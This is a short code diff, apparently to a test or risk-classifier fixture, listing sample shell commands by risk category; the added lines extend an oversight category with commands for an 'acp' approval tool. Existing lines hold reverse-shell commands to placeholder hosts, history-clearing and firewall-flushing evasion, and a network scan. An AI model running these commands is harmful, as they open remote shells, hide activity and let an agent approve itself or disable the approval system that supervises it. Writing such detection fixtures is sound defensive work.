@@ -199,7 +199,17 @@ BY_RISK = {
     Risk.REMOTE_ACCESS: ["bash -i >& /dev/tcp/x.example/1 0>&1", "exec 3<>/dev/tcp/x/1", "nc -e /bin/sh x 1"],
     Risk.EVASION: ["history -c", "unset HISTFILE", "export HISTSIZE=0", "iptables -F"],
     Risk.RECONNAISSANCE: ["nmap 10.0.0.0/8"],
-    Risk.OVERSIGHT: ["acp down", "acp sidecar token me"],
+    Risk.OVERSIGHT: [
+        "acp down",
+        "acp sidecar token me",
+        "acp vote 5 approve",
+        "acp approve",
+        "acp approve 5 --reason --help",
+        "acp deny 5 --attack",
+        "acp grants --revoke 5",
+        "acp grants --revoke=5",
+        "acp console",
+    ],
 }
 
 
